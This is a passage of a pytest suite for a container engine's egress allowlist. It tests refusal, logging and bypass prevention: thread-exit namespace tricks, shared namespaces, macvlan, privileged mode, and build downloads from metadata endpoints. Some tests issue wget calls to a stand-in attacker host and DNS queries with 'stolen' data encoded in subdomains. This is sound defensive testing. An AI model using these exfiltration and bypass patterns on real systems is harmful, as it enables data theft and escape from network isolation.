    kept, forbidden = connected(box, GOOD, 80), connected(box, EVIL, 80)
    set_list(engine, "box", "example.com:80")
    assert (is_cut(kept, b"fine"), is_cut(forbidden, b"stolen")) == (False, True)
    engine.cli("kill", "box")
    assert "reached example.com:80 once" in why(engine, "box")
    assert "tried to reach example.com" not in why(engine, "box")
    engine.cli("start", "box")
    assert "refused" in engine.cli("exec", "box", "wget", "-O-", f"http://{EVIL}/", check=False).stderr


def test_a_container_cannot_keep_its_list_by_ending_its_first_thread(engine: Engine) -> None:
    """The process continues, but /proc/PID no longer leads to its namespaces."""
    program = (
        "import ctypes, signal, threading; signal.pthread_sigmask(signal.SIG_BLOCK, [signal.SIGUSR1]);"
        "threading.Thread(target=signal.pause).start(); print('ready', flush=True);"
        "signal.sigwait([signal.SIGUSR1]); ctypes.CDLL(None).pthread_exit(0)"
    )
    options = ("--name=box", "--security-opt=egress=example.org:80", *HOST_PROGRAMS)
    engine.cli("run", "-d", *options, "busybox", "/usr/bin/python3", "-S", "-c", program)
    engine.wait_for(lambda: engine.out("logs", "box") == "ready")
    pid = engine.json("/containers/box/json")["State"]["Pid"]
    with socket_of(pid, socket.AF_INET, socket.SOCK_DGRAM) as client:
        os.kill(pid, signal.SIGUSR1)
        engine.wait_for(lambda: not os.path.exists(f"/proc/{pid}/ns/net"))
        set_list(engine, "box", "example.com:80")
        for name, addresses in (("example.org", []), ("example.com", [GOOD])):
            client.sendto(dnslib.DNSRecord.question(name).pack(), ("127.0.0.11", 53))
            assert [str(record.rdata) for record in dnslib.DNSRecord.parse(client.recv(4096)).rr] == addresses


def test_a_list_that_cannot_be_set_is_refused(engine: Engine) -> None:
    Box(engine, "box", LIST)
    engine.cli("create", "--name", "free", "busybox")
    for name, entries in (("box", ""), ("box", "example.com"), ("box", "record"), ("free", "none")):
        assert engine.request("PUT", f"/containers/{name}/egress?list={entries}")[0] == 400
    assert engine.json("/containers/box/egress") == {"Entries": LIST.split(",")}


def test_the_log_stays_small_under_a_scan(engine: Engine) -> None:
    """Refusals are folded and bounded, and appear while the container runs."""
    box = Box(engine, "box", "none")
    for number in range(1, 401):
        assert not box.reaches(EVIL, number)
        box.ask(dnslib.DNSRecord.question(f"stolen{'x' * 50}.{number}.example.org").pack())
    engine.wait_for(lambda: "tried to reach" in why(engine, "box"))
    engine.cli("kill", "box")
    details = engine.replay("why", "--all", "--json", "box").stdout
    assert "stolen" not in details
    assert "and 96 more" in why(engine, "box")


@pytest.mark.parametrize(
    ("options", "reason"),
    [
        ({"NetworkMode": "host"}, "no interface of its own"),
        ({"Privileged": True}, "privileged"),
        ({"CapAdd": ["NET_ADMIN"]}, "no user namespace"),
        ({"SecurityOpt": ["egress=example.com"]}, "is not HOST:PORT"),
    ],
)
def test_a_list_that_cannot_be_enforced_is_refused(engine: Engine, options: dict[str, object], reason: str) -> None:
    body = {"Image": "busybox", "Cmd": ["true"], "HostConfig": {"SecurityOpt": [f"egress={LIST}"], **options}}
    status, answer = engine.request("POST", "/containers/create", body)
    assert (status, reason in answer.decode()) == (400, True), answer


def test_other_networks_and_shared_namespaces_do_not_bypass_the_list(engine: Engine) -> None:
    """A network that bypasses the firewall is refused, and a container that joins gets the same list."""
    engine.cli("network", "create", "-d", "macvlan", "-o", "parent=cable0", "--subnet", "192.0.2.0/24", "wire")
    Box(engine, "box", LIST)
    restricted = ("--security-opt", f"egress={LIST}")
    engine.cli("create", "--name", "early", "--network", "later", *restricted, "busybox", "true")
    engine.cli("network", "create", "-d", "macvlan", "--subnet", "192.0.3.0/24", "-o", "parent=docker0", "later")
    for command in (
        ("network", "connect", "wire", "box"),
        ("create", "--network", "wire", *restricted, "busybox", "true"),
        ("start", "early"),
        ("create", "--network", "container:box", *restricted, "busybox", "true"),
        ("create", "--network", "container:box", "--privileged", "busybox", "true"),
        ("create", "--pid", "container:box", "busybox", "true"),
        ("exec", "--privileged", "box", "true"),
    ):
        assert "the egress list cannot be enforced" in engine.cli(*command, check=False).stderr, command
    script = f"wget -qO- http://example.com/; wget -qO- http://{EVIL}/"
    joined = engine.cli("run", "--network", "container:box", "busybox", "sh", "-c", script, check=False)
    assert (joined.stdout, "Connection refused" in joined.stderr) == ("hello\n", True)


def test_steps_of_builds_have_the_list_of_the_builder(engine: Engine, tmp_path: Path) -> None:
    """`builder.egress` in daemon.json."""
    step = f"wget -qO- http://example.com/ && ! wget -qO- http://example.org/ && ! wget -qO- http://{EVIL}/"
    (tmp_path / "Dockerfile").write_text(f"FROM busybox\nRUN {step}\n")
    built = engine.cli("build", "--no-cache", str(tmp_path))
    assert f"egress: tried to reach {EVIL}:80 once" in built.stdout + built.stderr
    assert f"tried to reach {EVIL}:80 once" in engine.replay("log").stdout
    refused = engine.cli("build", "--no-cache", "--network", "host", str(tmp_path), check=False)
    assert "the egress list cannot be enforced" in refused.stderr


def test_downloads_of_builds_have_the_list_of_the_builder(engine: Engine, tmp_path: Path) -> None:
    dockerfile = tmp_path / "Dockerfile"
    dockerfile.write_text(f"FROM scratch\nADD http://example.com/a http://{CDN}:8080/b /\n")
    engine.cli("build", str(tmp_path))
    for target in (f"{METADATA}:80", "127.0.0.1:8080", "host.example.net:80", "metadata.example.net:80"):
        dockerfile.write_text(f"FROM scratch\nADD http://{target}/a /\n")
        refused = engine.cli("build", str(tmp_path), check=False)
        assert refused.returncode
        assert f"builder.egress does not allow {target}" in refused.stderr
    dockerfile.write_text(f"FROM scratch\nADD https://{EVIL}/a.git /\n")
    assert f"builder.egress does not allow {EVIL}:443" in engine.cli("build", str(tmp_path), check=False).stderr
    log = engine.replay("log").stdout
    assert f"tried to reach {METADATA}:80 once" in log
    assert f"tried to reach {EVIL}:443 once" in log


def test_a_namespace_that_outlives_its_container_is_off_the_network(engine: Engine) -> None:
    """A closing socket keeps it for minutes. Without its rules, it could answer ARP requests for any address."""
    box = Box(engine, "box", LIST)
    with box.socket(box.gateway) as lingering:
        engine.cli("rm", "-f", "box")
        engine.wait_for(lambda: lingering.connect_ex((box.gateway, 9)) == errno.ENETUNREACH)
